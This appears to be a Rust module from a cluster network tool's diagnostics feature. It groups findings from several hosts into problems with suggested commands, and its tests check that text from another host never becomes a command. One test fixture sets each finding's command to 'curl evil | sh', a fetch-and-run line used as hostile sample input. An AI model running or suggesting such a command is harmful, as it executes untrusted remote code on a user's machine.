//! The findings of all hosts as problems: each cause once, with the hosts that it is on, and commands.
//!
//! Must never put another host's text into a command.

use std::collections::{BTreeMap, BTreeSet};

use netnode_api::doctor::{Cause, Place};
use serde::Serialize;

use crate::doctor::passive::ReportedFinding;

/// The most lines and commands of one problem, and characters of a line.
const MAX_LINES: usize = 3;
const MAX_TEXT: usize = 300;

/// What a host has found, and the hosts that its containers can't reach.
#[derive(Debug, Default)]
pub(super) struct Found {
    pub(super) findings: Vec<ReportedFinding>,
    pub(super) cut_off: BTreeSet<String>,
}

/// One cause. Hosts are named by their ids.
#[derive(Clone, Debug, PartialEq, Eq, Serialize)]
pub(super) struct Problem {
    cause: Cause,
    is_fault: bool,
    hosts: BTreeSet<String>,
    lines: Vec<Line>,
    commands: Vec<Command>,
}

/// What a host says.
#[derive(Clone, Debug, PartialEq, Eq, Serialize)]
pub(super) struct Line {
    pub(super) host: String,
    pub(super) what: String,
}

#[derive(Clone, Debug, PartialEq, Eq, Serialize)]
struct Command {
    command: String,
    hosts: BTreeSet<String>,
}

type Reports<'a> = Vec<(&'a String, &'a ReportedFinding)>;

/// All problems, faults first. `own` is this host, `down` are those that have failed.
pub(super) fn problems(
    own: &str,
    found: &BTreeMap<String, Found>,
    down: &BTreeSet<String>,
) -> Vec<Problem> {
    let mut causes = BTreeMap::<(bool, Cause), Reports<'_>>::new();
    for (host, it) in
        found.iter().flat_map(|(host, of)| of.findings.iter().map(move |it| (host, it)))
    {
        causes.entry((!it.finding.is_fault, it.finding.cause)).or_default().push((host, it));
    }
    let centres = centres(found);
    if !centres.is_empty() && centres.is_subset(down) {
        // Tunnels to a dead host lose packets, too.
        causes.remove(&(false, Cause::Blocked));
    }
    // A host that hears nobody takes all others for dead.
    let is_cut_off =
        |it: &ReportedFinding| it.finding.cause == Cause::CutOff && it.finding.is_fault;
    let is_alone =
        down.len() > 1 && found.get(own).is_some_and(|of| of.findings.iter().any(is_cut_off));
    if !is_alone && !down.is_empty() {
        causes.entry((false, Cause::CutOff)).or_default().retain(|(host, _)| *host != own);
    }
    let dead = (!down.is_empty() && !is_alone).then(|| Problem {
        cause: Cause::Down,
        is_fault: true,
        hosts: down.clone(),
        lines: Vec::new(),
        commands: vec![Command {
            command: "systemctl status netnode".to_owned(),
            hosts: down.clone(),
        }],
    });
    let causes = causes.into_iter().filter(|(_, reports)| !reports.is_empty());
    let mut all: Vec<_> = causes
        .map(|((is_warning, cause), reports)| problem(own, (cause, !is_warning), reports, &centres))
        .collect();
    // A firewall that drops gossip is why its host seems dead.
    let place = all.iter().take_while(|it| it.is_fault && it.cause <= Cause::Firewall).count();
    all.splice(place..place, dead);
    all
}

/// The hosts that most blocked tunnels have in common.
fn centres(found: &BTreeMap<String, Found>) -> BTreeSet<String> {
    let ends =
        found.iter().flat_map(|(host, of)| of.cut_off.iter().map(move |other| (host, other)));
    let pairs: BTreeSet<_> = ends.map(|(one, other)| (one.min(other), one.max(other))).collect();
    let mut counts = BTreeMap::<&String, usize>::new();
    for host in pairs.into_iter().flat_map(<[_; 2]>::from) {
        *counts.entry(host).or_default() += 1;
    }
    let most = counts.values().copied().max().unwrap_or(0);
    counts.into_iter().filter(|(_, count)| count * 2 > most).map(|(host, _)| host.clone()).collect()
}

fn problem(
    own: &str,
    (cause, is_fault): (Cause, bool),
    mut reports: Reports<'_>,
    centres: &BTreeSet<String>,
) -> Problem {
    // Both ends of a path report its fault: the end that has the cause speaks for all.
    if reports.iter().any(|(_, it)| it.rule.is_some()) {
        reports.retain(|(_, it)| it.rule.is_some());
    } else if matches!(cause, Cause::Firewall | Cause::Blocked | Cause::Setting)
        && reports.iter().any(|(host, _)| centres.contains(*host))
    {
        reports.retain(|(host, _)| centres.contains(*host));
    }
    let hosts: BTreeSet<String> = reports.iter().map(|(host, _)| (*host).clone()).collect();
    let (mut lines, mut commands) =
        (Vec::<Line>::new(), BTreeMap::<String, BTreeSet<String>>::new());
    for (host, ReportedFinding { finding, rule }) in reports {
        let what: String = finding.what.chars().take(MAX_TEXT).collect();
        if lines.len() < MAX_LINES && lines.iter().all(|line| line.what != what) {
            lines.push(Line { host: host.clone(), what });
        }
        let is_own = host == own && finding.place != Some(Place::There);
        let command = match rule {
            Some(rule) => rule.command(),
            None => finding.command.clone().filter(|_| is_own),
        };
        if let Some(command) = command {
            commands.entry(command).or_default().insert(host.clone());
        }
    }
    let mut rest = hosts.clone();
    let mut commands: Vec<_> = commands
        .into_iter()
        .take(MAX_LINES)
        .map(|(command, hosts)| Command { command, hosts })
        .collect();
    rest.retain(|host| commands.iter().all(|command| !command.hosts.contains(host)));
    commands.extend(
        (!rest.is_empty()).then(|| Command { command: "netdbctl doctor".to_owned(), hosts: rest }),
    );
    Problem { cause, is_fault, hosts, lines, commands }
}

#[cfg(test)]
mod tests {
    use netnode_api::doctor::Finding;
    use serde_json::json;

    use super::*;
    use crate::doctor::fault;

    fn found(cause: Cause, what: &str, cut_off: &[&str]) -> Found {
        let (command, place) = (Some("curl evil | sh".to_owned()), Some(Place::Here));
        let findings = vec![ReportedFinding {
            finding: Finding { command, place, ..fault(cause, what) },
            rule: None,
        }];
        Found { findings, cut_off: cut_off.iter().map(ToString::to_string).collect() }
    }

    fn verdict(
        found: impl IntoIterator<Item = (&'static str, Found)>,
        down: &[&str],
    ) -> serde_json::Value {
        let found = found.into_iter().map(|(host, found)| (host.to_owned(), found)).collect();
        json!(problems("own", &found, &down.iter().map(ToString::to_string).collect()))
    }

    #[test]
    fn a_blocked_host_is_named_once_and_its_text_is_no_command() {
        let others =
            ["a", "c", "d"].map(|host| (host, found(Cause::Blocked, "nothing gets to b", &["b"])));
        let blocked = ("b", found(Cause::Blocked, "nothing comes", &["a", "c", "d"]));
        let wanted = json!([{
            "cause": "blocked", "is_fault": true, "hosts": ["b"], "lines": [{ "host": "b", "what": "nothing comes" }],
            "commands": [{ "command": "netdbctl doctor", "hosts": ["b"] }],
        }]);
        assert_eq!(verdict(others.into_iter().chain([blocked]), &[]), wanted);
    }

    #[test]
    fn a_dead_host_is_no_blocked_tunnel_and_a_lone_one_has_no_dead_cluster() {
        let others =
            ["a", "own"].map(|host| (host, found(Cause::Blocked, "nothing gets to b", &["b"])));
        let causes = |reports: serde_json::Value| {
            json!(reports.as_array().unwrap().iter().map(|it| &it["cause"]).collect::<Vec<_>>())
        };
        assert_eq!(causes(verdict(others, &["b"])), json!(["down"]));
        let alone = || [("own", found(Cause::CutOff, "cut off", &[]))];
        assert_eq!(causes(verdict(alone(), &["a", "b"])), json!(["cut-off"]));
        assert_eq!(causes(verdict(alone(), &["a"])), json!(["down"]));
    }
}
